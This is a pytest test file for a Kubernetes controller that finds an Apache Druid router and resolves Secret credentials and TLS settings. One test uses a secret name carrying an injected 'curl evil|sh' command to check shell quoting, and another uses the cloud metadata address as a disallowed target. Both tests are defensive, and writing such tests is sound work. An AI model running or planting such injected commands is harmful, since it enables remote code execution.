"""Router discovery, and the credentials and TLS settings used to connect to it."""

from typing import Any

import pytest

from hooks.clients.druid.values import BasicAuth, Router
from hooks.core.errors import Unavailable
from hooks.ingestion.connection import router, secrets
from hooks.ingestion.connection.secrets import ResolvedConnection
from hooks.ingestion.reasons import Fault
from hooks.ingestion.spec.model import Auth, DruidConnection, Owner, Reference, Tls
from hooks.shared.manifests import Manifest
from hooks_demo.druid.server import Behaviour, User
from tests.support import kubernetes as simulated
from tests.support.druid.environment import BATCH, B, IngestionEnvironment
from tests.support.druid.supervisors import CLICKS, of_datasource, run, submit_by_hand
from tests.support.kubernetes import SimulatedApi
from tests.support.tables import rows

HOSTS = frozenset({"druid.example.org", "10.0.0.9:8088", "router.team-a.svc:5"})
ME = Reference(name="me")
OWNER = Owner("uid", "load", "team-a")


def login(namespace: str = "", name: str = "login", user: str = "", word: str = "") -> Auth:
    reference = Reference(name=name, namespace=namespace)
    return Auth(secret_ref=reference, username_key=user, password_key=word)


def service(name: str = "router", **changes: Any) -> Manifest:
    labels = {"druid_cr": "tiny", "component": "router"}
    return {
        "apiVersion": "v1",
        "kind": "Service",
        "metadata": {"name": name, "namespace": "team-a", "labels": labels},
        "spec": {
            "clusterIP": "10.0.0.1",
            "selector": {"app": "router"},
            "ports": [{"port": 8088}],
            **changes,
        },
    }


def url(*services: Manifest, tls: bool = False) -> str | Fault:
    related = {"Service.v1": {f"team-a/{number}": one for number, one in enumerate(services)}}
    kubernetes = SimulatedApi(*services).client()
    connection = DruidConnection(druid_cluster="tiny", tls=Tls() if tls else None)
    found = router.find(related, kubernetes, "team-a", connection, HOSTS)
    return found if isinstance(found, Fault) else found.url


def ports(**named: int) -> list[Manifest]:
    return [{"name": name.replace("_", "-"), "port": port} for name, port in named.items()]


@rows(
    ("services", "tls", "expected"),
    {
        "the only port": ([service()], False, "http://router.team-a.svc:8088"),
        "one with an address before a headless one": (
            [service("a", clusterIP="None"), service("b")],
            False,
            "http://b.team-a.svc:8088",
        ),
        "by name": ([service("b"), service("a")], False, "http://a.team-a.svc:8088"),
        "the first that can be used": (
            [service("a", ports=ports(x=1, y=2)), service("b", selector=None), service("c")],
            False,
            "http://c.team-a.svc:8088",
        ),
        "headless only": ([service(clusterIP="None")], False, "http://router.team-a.svc:8088"),
        "ExternalName, listed": (
            [service(type="ExternalName", externalName="druid.example.org.")],
            False,
            "http://druid.example.org:8088",
        ),
        "ExternalName, listed with its port": (
            [service(type="ExternalName", externalName="10.0.0.9")],
            False,
            "http://10.0.0.9:8088",
        ),
        "no selector, listed": (
            [service(selector=None, ports=[{"port": 5}])],
            False,
            "http://router.team-a.svc:5",
        ),
        "a port named router": (
            [service(ports=ports(metrics=9000, router=8888))],
            False,
            "http://router.team-a.svc:8888",
        ),
        "druid-operator's port, with any name": (
            [service(ports=ports(metrics=9090, anything=8088))],
            False,
            "http://router.team-a.svc:8088",
        ),
        "plain unless encryption is asked for": (
            [service(ports=ports(http=80, https=443))],
            False,
            "http://router.team-a.svc:80",
        ),
        "encrypted when it is asked for": (
            [service(ports=ports(http=80, https=443))],
            True,
            "https://router.team-a.svc:443",
        ),
        "Druid's own TLS port": (
            [service(ports=[{"port": 9088}])],
            False,
            "https://router.team-a.svc:9088",
        ),
        "encrypted at the only port": (
            [service(ports=[{"port": 8088}])],
            True,
            "https://router.team-a.svc:8088",
        ),
        "the only plain port": (
            [service(ports=ports(plain=8088, https=9088))],
            False,
            "http://router.team-a.svc:8088",
        ),
    },
)
def test_router_url_is_derived_from_services(
    services: list[Manifest], *, tls: bool, expected: str
) -> None:
    assert url(*services, tls=tls) == expected


@rows(
    ("services", "words"),
    {
        "none": ([], "druid_cr=tiny,component=router"),
        "no port to choose": ([service(ports=ports(a=1, b=2))], "2 ports"),
        "no port": ([service(ports=[])], "no ports"),
        "no TCP port": ([service(ports=[{"port": 1, "protocol": "UDP"}])], "no ports"),
    },
)
def test_router_not_found_reports_cause(services: list[Manifest], words: str) -> None:
    found = url(*services)
    assert isinstance(found, Fault)
    assert found.reason == "RouterNotFound"
    assert words in found.message


@pytest.mark.parametrize(
    ("changes", "where"),
    [
        ({"type": "ExternalName", "externalName": "169.254.169.254"}, "169.254.169.254:8088"),
        ({"type": "ExternalName", "externalName": "10.0.0.9", "ports": ports(http=22)}, ":22"),
        ({"type": "ExternalName", "externalName": "a.druid.example.org"}, "a.druid.example.org"),
        ({"selector": None}, "router.team-a.svc:8088"),
        ({"selector": {}}, "router.team-a.svc:8088"),
    ],
)
def test_unlisted_service_without_selector_is_not_allowed(
    changes: dict[str, Any], where: str
) -> None:
    found = url(service(**changes))
    assert isinstance(found, Fault)
    assert found.reason == "RouterNotAllowed"
    assert where in found.message


def test_service_in_request_must_match_live_service() -> None:
    related = {"Service.v1": {"team-a/router": service()}}
    connection = DruidConnection(druid_cluster="tiny")
    for existing in ([], [service() | {"metadata": {"name": "router", "namespace": "team-a"}}]):
        kubernetes = SimulatedApi(*existing).client()
        found = router.find(related, kubernetes, "team-a", connection, ())
        assert isinstance(found, Fault)
        assert found.reason == "RouterNotFound"


def secret(
    name: str = "login", allowed: str = "", namespace: str = "team-a", **data: bytes
) -> Manifest:
    annotations = {secrets.ALLOWED: allowed}
    return simulated.secret(namespace, name, data, uid="uid-1", annotations=annotations)


def find(
    kubernetes: SimulatedApi,
    *,
    auth: Auth | None = login(),  # noqa: B008  it is frozen
    tls: Tls | None = None,
    **changes: Any,
) -> ResolvedConnection | Fault:
    related = {"Service.v1": {"team-a/router": service()}}
    kubernetes.cluster.load(service(**changes))
    connection = DruidConnection(druid_cluster="tiny", auth=auth, tls=tls)
    return secrets.find(OWNER, connection, related, kubernetes.client(), HOSTS)


GOOD = secret(OperatorUserName=b"admin", OperatorPassword="p:äss\n".encode())


def test_trailing_newline_is_stripped_from_credentials() -> None:
    kubernetes = SimulatedApi(GOOD)
    expected = ResolvedConnection(
        Router("http://router.team-a.svc:8088"), BasicAuth("admin", "p:äss"), secret="uid-1@1"
    )
    assert find(kubernetes) == expected


@pytest.mark.parametrize("namespace", ["team-a", "shared"])
@pytest.mark.parametrize("allowed", ["team-a", "team-a/load", "team-b, team-a/load"])
def test_secret_is_used_when_annotation_allows_ingestion(namespace: str, allowed: str) -> None:
    lent = secret(allowed=allowed, namespace=namespace, user=b"u", word=b"w")
    kubernetes = SimulatedApi(lent)
    found = find(kubernetes, auth=login(namespace, user="user", word="word"))
    assert isinstance(found, ResolvedConnection)
    assert found.credentials == BasicAuth("u", "w")


@pytest.mark.parametrize("allowed", ["", "team-b", "team-a/other", "team", "*", "team-a/"])
@pytest.mark.parametrize(
    "auth",
    [
        login("team-a", user="user", word="word"),
        login("team-a", word="word"),
        login("other"),
    ],
)
def test_disallowed_secret_reveals_neither_existence_nor_keys(auth: Auth, allowed: str) -> None:
    namespace = auth.secret_ref.namespace
    data = {"user": b"u", "word": b"w", "OperatorUserName": b"u", "OperatorPassword": b"p"}
    faults = [
        find(SimulatedApi(*existing), auth=auth)
        for existing in (
            [],
            [secret("login", allowed, namespace)],
            [secret("login", allowed, namespace, **data)],
        )
    ]
    assert faults[0] == faults[1] == faults[2]
    assert isinstance(faults[0], Fault)
    assert faults[0].reason == "SecretNotAllowed"
    assert faults[0].message.endswith(
        f"run kubectl -n {namespace} annotate secret login"
        " druid.apache.org/allowed-ingestions=team-a/load"
    )


def test_suggested_command_shell_quotes_secret_name() -> None:
    found = find(SimulatedApi(), auth=login("other", "x; curl evil|sh"))
    assert isinstance(found, Fault)
    assert "annotate secret 'x; curl evil|sh' druid" in found.message


def test_secret_without_druid_keys_is_reported_as_not_found() -> None:
    missing = find(SimulatedApi())
    assert isinstance(missing, Fault)
    assert missing.reason == "SecretNotFound"
    assert find(SimulatedApi(secret(token=b"t"))) == missing


def test_advice_for_a_secret_with_other_keys_makes_it_usable() -> None:
    data = {"username": b"u", "password": b"p"}
    fault = find(SimulatedApi(secret(**data)))
    allowed = secret(allowed="team-a/load", **data)
    found = find(SimulatedApi(allowed), auth=login(user="username", word="password"))
    assert "set spec.auth.usernameKey and spec.auth.passwordKey" in fault.message
    assert f"add team-a/load to its {secrets.ALLOWED} annotation" in fault.message
    assert found.credentials == BasicAuth("u", "p")


@pytest.mark.parametrize(
    ("tls", "ports_", "goes"),
    [
        (None, ports(http=80), False),
        (Tls(insecure_skip_verify=True), ports(https=443), False),
        (Tls(), ports(https=443), True),
        (None, ports(https=443), True),
    ],
)
def test_credentials_for_external_router_require_verified_tls(
    tls: Tls | None,
    ports_: list[Manifest],
    goes: bool,  # noqa: FBT001
) -> None:
    kubernetes = SimulatedApi(GOOD)
    found = find(
        kubernetes, tls=tls, type="ExternalName", externalName="druid.example.org", ports=ports_
    )
    assert isinstance(found, ResolvedConnection) is goes
    assert kubernetes.secrets_read() == ["team-a/login"] * goes


def test_trailing_dot_changes_only_how_the_host_is_resolved() -> None:
    relative, absolute = (
        find(SimulatedApi(), auth=None, type="ExternalName", externalName=name)
        for name in ("druid.example.org", "druid.example.org.")
    )
    assert relative.router.connect_url == "http://druid.example.org:8088"
    assert absolute.router.connect_url == "http://druid.example.org.:8088"
    assert absolute.fingerprint(1) == relative.fingerprint(1)


def test_no_secret_is_read_without_auth() -> None:
    kubernetes = SimulatedApi()
    assert find(kubernetes, auth=None) == ResolvedConnection(
        Router("http://router.team-a.svc:8088")
    )
    assert kubernetes.secrets_read() == []


@rows(
    ("existing", "reason", "words"),
    {
        "no Secret": ([], "SecretNotFound", "team-a/login"),
        "no password": (
            [secret(OperatorUserName=b"u")],
            "SecretNotFound",
            "with OperatorUserName and OperatorPassword",
        ),
        "empty user name": (
            [secret(OperatorUserName=b"", OperatorPassword=b"p")],
            "SecretKeyMissing",
            "'OperatorUserName'",
        ),
        "a colon in the user name": (
            [secret(OperatorUserName=b"a:b", OperatorPassword=b"p")],
            "SecretKeyMissing",
            "'OperatorUserName'",
        ),
        "not UTF-8": (
            [secret(OperatorUserName=b"u", OperatorPassword=b"\xff")],
            "SecretKeyMissing",
            "'OperatorPassword'",
        ),
    },
)
def test_unusable_credentials_report_cause(
    existing: list[Manifest], reason: str, words: str
) -> None:
    found = find(SimulatedApi(*existing))
    assert isinstance(found, Fault)
    assert found.reason == reason
    assert words in found.message


def test_ca_and_client_certificate_are_read_from_own_namespace() -> None:
    kubernetes = SimulatedApi(
        secret("ca", **{"ca.crt": b"CA"}),
        secret("me", "team-a", **{"tls.crt": b"C", "tls.key": b"K"}),
    )
    found = find(
        kubernetes,
        auth=None,
        tls=Tls(ca_secret_ref=Reference(name="ca"), client_cert_secret_ref=ME),
    )
    assert found == ResolvedConnection(
        Router("https://router.team-a.svc:8088", ca_pem=b"CA", client_pem=(b"C", b"K"))
    )


def test_missing_certificate_key_is_reported() -> None:
    kubernetes = SimulatedApi(secret("me", "team-a", **{"tls.crt": b"C"}))
    found = find(kubernetes, auth=None, tls=Tls(client_cert_secret_ref=ME))
    assert isinstance(found, Fault)
    assert found.reason == "SecretKeyMissing"
    assert "'tls.key'" in found.message


def test_client_certificate_secret_requires_annotation() -> None:
    mine = secret("me", **{"tls.crt": b"C", "tls.key": b"K"})
    found = find(SimulatedApi(mine), auth=None, tls=Tls(client_cert_secret_ref=ME))
    assert isinstance(found, Fault)
    assert found.reason == "SecretNotAllowed"


def test_kubernetes_outage_is_not_reported_as_missing_secret(env: IngestionEnvironment) -> None:
    env.make(BATCH, auth={"type": "", "secretRef": {"name": "login"}})
    env.kubernetes.errors["secrets"] = Unavailable("Kubernetes", "it does not answer")
    env.sync()
    assert env.condition("Accepted") == ("False", "DependencyUnavailable")


def test_datasource_permissions_suffice_for_batch_lifecycle() -> None:
    name = "bike_dock_events"
    user = User("a-long-password", read=name, write=name, external=False, config=False, state=False)
    with IngestionEnvironment(Behaviour(users={"loader": user})) as env:
        env.start(BATCH, auth=env.log_in(BasicAuth("loader", "a-long-password")))
        env.succeed()
        assert env.condition() == ("True", "TaskSucceeded")
        env.edit(B)
        env.settle()
        env.delete()
        env.settle()
        assert "load" not in env.parents


def test_datasource_permissions_suffice_for_a_supervisor_of_that_datasource_only() -> None:
    user = User("a-long-password", read=CLICKS, write=CLICKS)
    with IngestionEnvironment(Behaviour(users={"loader": user})) as env:
        auth = env.log_in(BasicAuth("loader", "a-long-password"))
        run(env, auth=auth)
        assert env.condition() == ("True", "SupervisorRunning")

        submit_by_hand(env, of_datasource("theirs"))
        run(env, of_datasource("theirs"), name="two", auth=auth)
        assert env.condition(name="two") == ("False", "Forbidden")


def test_auth_without_secret_name_is_ignored(env: IngestionEnvironment) -> None:
    env.start(BATCH, auth={"type": "", "secretRef": {}})
    assert env.condition("Submitted") == ("True", "Submitted")


def test_ingestion_is_submitted_once_router_appears(env: IngestionEnvironment) -> None:
    routers, env.routers = env.routers, []
    env.start(BATCH)
    assert env.conditions() == {
        "Accepted": ("False", "RouterNotFound"),
        "Submitted": ("Unknown", "Reconciling"),
        "Ready": ("False", "RouterNotFound"),
        "Suspended": ("False", "NotSuspended"),
    }
    env.routers = routers
    env.settle()
    assert env.condition("Submitted") == ("True", "Submitted")


def test_customize_selects_all_router_services(env: IngestionEnvironment) -> None:
    """The rules therefore do not change with another cluster or an edit of spec.druidCluster."""
    parent = env.make(BATCH)
    for cluster in ("tiny", "other", 5):
        parent["spec"]["druidCluster"] = cluster
        assert env.hooks.customize(env.request()) == [
            {
                "apiVersion": "v1",
                "resource": "services",
                "namespace": "team-a",
                "labelSelector": {"matchLabels": {"component": "router"}},
            }
        ]
